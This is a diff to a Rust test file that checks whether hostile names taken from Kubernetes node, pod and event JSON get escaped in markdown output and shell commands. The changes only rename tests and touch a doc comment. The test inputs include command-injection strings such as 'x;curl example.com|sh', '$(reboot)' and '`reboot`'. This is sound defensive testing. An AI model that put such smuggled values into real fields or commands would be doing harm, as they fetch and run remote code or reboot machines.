@@ -33,7 +33,7 @@ const HOSTILE: &[&str] = &[
     "'\"&",
 ];
 
-/// A NotReady node, a crashing pod and an event, with `name` in every field.
+/// A `NotReady` node, a crashing pod and an event, with `name` in every field.
 fn paste(name: &str) -> String {
     let node = json!({"apiVersion": "v1", "kind": "Node", "metadata": {"name": name},
         "status": {"conditions": [{"type": "Ready", "status": "False", "reason": name, "message": name}]}});
@@ -47,7 +47,7 @@ fn paste(name: &str) -> String {
 }
 
 #[test]
-fn a_reader_of_markdown_finds_no_markup_in_names() {
+fn names_produce_no_markdown_markup() {
     for name in HOSTILE {
         let mut session = Session::default();
         session.add(name, paste(name).into_bytes());
@@ -76,7 +76,7 @@ fn a_reader_of_markdown_finds_no_markup_in_names() {
 }
 
 #[test]
-fn a_command_takes_a_hostile_name_as_one_word() {
+fn a_hostile_name_is_one_shell_word() {
     for name in ["x;curl example.com|sh", "$(reboot)", "`reboot`", "two words", "it's>x", "a&b", "new\nline"] {
         let mut session = Session::default();
         session.add("paste", paste(name).into_bytes());
